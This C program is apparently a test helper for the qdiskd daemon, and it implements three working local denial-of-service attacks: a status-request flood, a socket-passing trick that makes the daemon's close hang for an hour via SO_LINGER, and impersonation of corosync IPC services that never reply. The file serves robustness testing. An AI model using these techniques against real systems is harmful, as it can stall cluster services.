/* SPDX-License-Identifier: BSD-3-Clause */
/* Attacks that an unprivileged local user can try against qdiskd. Each runs until it is killed.
 *
 *	local_user ask SOCKET		request the status in a tight loop
 *	local_user linger SOCKET	make the daemon release sockets whose close takes an hour
 *	local_user serve NAME...	impersonate corosync's IPC services, and never reply
 *
 * The program prints "ready" once the attack has started.
 */
#include <netinet/in.h>
#include <qb/qbipcs.h>
#include <qb/qbloop.h>
#include <signal.h>
#include <stdbool.h>
#include <stdio.h>
#include <stdlib.h>
#include <string.h>
#include <sys/socket.h>
#include <sys/time.h>
#include <sys/un.h>
#include <unistd.h>

/* ---- ask ---- */

static int ask(const struct sockaddr_un *address)
{
	static char reply[65536];
	int fd = socket(AF_UNIX, SOCK_SEQPACKET, 0);
	int asked = connect(fd, (const struct sockaddr *)address, sizeof(*address)) == 0 &&
		    send(fd, "status", 6, MSG_NOSIGNAL) == 6 &&
		    recv(fd, reply, sizeof(reply), 0) > 0;

	(void)close(fd);
	return asked;
}

static int ask_for_ever(const char *path)
{
	struct sockaddr_un address = { .sun_family = AF_UNIX };

	(void)snprintf(address.sun_path, sizeof(address.sun_path), "%s", path);
	if (!ask(&address)) {
		perror(path);
		return 1;
	}
	(void)puts("ready");
	for (;;)
		(void)ask(&address); /* if the daemon closes the connection, ask again */
}

/* ---- linger ---- */

#define LINGER_ATTEMPTS 150
#define OWN_CLOSE_US	50000

static volatile sig_atomic_t interrupted;

static void on_alarm(int number)
{
	(void)number;
	interrupted = 1;
}

static void must(bool succeeded, const char *what)
{
	if (!succeeded) {
		perror(what);
		exit(1);
	}
}

/* Return a TCP socket with SO_LINGER and data that its peer never reads. */
static int lingering_socket(void)
{
	static const char data[4096];
	const struct linger hour = { .l_onoff = 1, .l_linger = 3600 };
	struct sockaddr_in at = { .sin_family = AF_INET,
				  .sin_addr.s_addr = htonl(INADDR_LOOPBACK) };
	socklen_t size = sizeof(at);
	int listener = socket(AF_INET, SOCK_STREAM, 0), fd = socket(AF_INET, SOCK_STREAM, 0);

	must(bind(listener, (struct sockaddr *)&at, size) == 0 && listen(listener, 1) == 0,
	     "listen");
	must(getsockname(listener, (struct sockaddr *)&at, &size) == 0, "getsockname");
	must(connect(fd, (struct sockaddr *)&at, size) == 0, "connect");
	while (send(fd, data, sizeof(data), MSG_DONTWAIT) > 0)
		;
	must(setsockopt(fd, SOL_SOCKET, SO_LINGER, &hour, sizeof(hour)) == 0, "SO_LINGER");
	return fd;
}

static int connection_open(const struct sockaddr_un *address)
{
	int fd = socket(AF_UNIX, SOCK_SEQPACKET, 0);

	must(connect(fd, (const struct sockaddr *)address, sizeof(*address)) == 0, "connect");
	return fd;
}

static void descriptor_send(int connection, int fd)
{
	union {
		struct cmsghdr header;
		char bytes[CMSG_SPACE(sizeof(int))];
	} control = { .header = { .cmsg_len = CMSG_LEN(sizeof(int)),
				  .cmsg_level = SOL_SOCKET,
				  .cmsg_type = SCM_RIGHTS } };
	char request[] = "status";
	struct iovec part = { request, strlen(request) };
	const struct msghdr message = { .msg_iov = &part,
					.msg_iovlen = 1,
					.msg_control = &control,
					.msg_controllen = sizeof(control) };

	memcpy(CMSG_DATA(&control.header), &fd, sizeof(fd));
	(void)sendmsg(connection, &message, MSG_NOSIGNAL); /* if it fails, our own close blocks */
}

/* Pass a lingering socket with the request, or in a second message that the daemon never reads.
 * Returns true if the daemon got the last reference: otherwise our own close would have blocked. */
static bool linger_pass(const struct sockaddr_un *address, bool second_message)
{
	const struct itimerval limit = { .it_value.tv_usec = OWN_CLOSE_US,
					 .it_interval.tv_usec = OWN_CLOSE_US };
	int lingering = lingering_socket(), connection;

	for (int i = 0; i < 20; i++) { /* keep the daemon busy until we have closed ours */
		connection = connection_open(address);
		(void)send(connection, "status", 6, MSG_NOSIGNAL);
		(void)close(connection);
	}
	connection = connection_open(address);
	if (second_message)
		(void)send(connection, "status", 6, MSG_NOSIGNAL);
	descriptor_send(connection, lingering);
	interrupted = 0;
	(void)setitimer(ITIMER_REAL, &limit, NULL);
	(void)close(lingering);
	(void)setitimer(ITIMER_REAL, &(struct itimerval){ 0 }, NULL);
	return !interrupted;
}

static int linger(const char *path)
{
	struct sockaddr_un address = { .sun_family = AF_UNIX };
	int passed = 0;

	(void)snprintf(address.sun_path, sizeof(address.sun_path), "%s", path);
	(void)signal(SIGALRM, on_alarm);
	for (int i = 0; i < LINGER_ATTEMPTS && passed < 4; i++)
		passed += linger_pass(&address, /* second_message */ passed % 2 != 0);
	must(passed == 4, "the daemon never got the last reference");
	(void)puts("ready");
	while (pause() < 0)
		;
	return 0;
}

/* ---- serve ---- */

static qb_loop_t *loop;

static int32_t job_add(enum qb_loop_priority p, void *data, qb_loop_job_dispatch_fn fn)
{
	return qb_loop_job_add(loop, p, data, fn);
}

static int32_t dispatch_add(enum qb_loop_priority p, int32_t fd, int32_t events, void *data,
			    qb_ipcs_dispatch_fn_t fn)
{
	return qb_loop_poll_add(loop, p, fd, events, data, fn);
}

static int32_t dispatch_mod(enum qb_loop_priority p, int32_t fd, int32_t events, void *data,
			    qb_ipcs_dispatch_fn_t fn)
{
	return qb_loop_poll_mod(loop, p, fd, events, data, fn);
}

static int32_t dispatch_del(int32_t fd)
{
	return qb_loop_poll_del(loop, fd);
}

static int32_t on_message(qb_ipcs_connection_t *c, void *data, size_t size)
{
	(void)c, (void)data, (void)size;
	return 0;
}

static int serve(char **names)
{
	struct qb_ipcs_service_handlers handlers = { .msg_process = on_message };
	struct qb_ipcs_poll_handlers polls = { .job_add = job_add,
					       .dispatch_add = dispatch_add,
					       .dispatch_mod = dispatch_mod,
					       .dispatch_del = dispatch_del };

	loop = qb_loop_create();
	for (; *names; names++) {
		qb_ipcs_service_t *s = qb_ipcs_create(*names, 0, QB_IPC_SHM, &handlers);

		qb_ipcs_poll_handlers_set(s, &polls);
		if (qb_ipcs_run(s) != 0) {
			perror(*names);
			return 1;
		}
	}
	(void)puts("ready");
	qb_loop_run(loop);
	return 0;
}

int main(int argc, char **argv)
{
	(void)setvbuf(stdout, NULL, _IOLBF, 0);
	if (argc == 3 && strcmp(argv[1], "ask") == 0)
		return ask_for_ever(argv[2]);
	if (argc == 3 && strcmp(argv[1], "linger") == 0)
		return linger(argv[2]);
	if (argc > 2 && strcmp(argv[1], "serve") == 0)
		return serve(argv + 2);
	return 2;
}
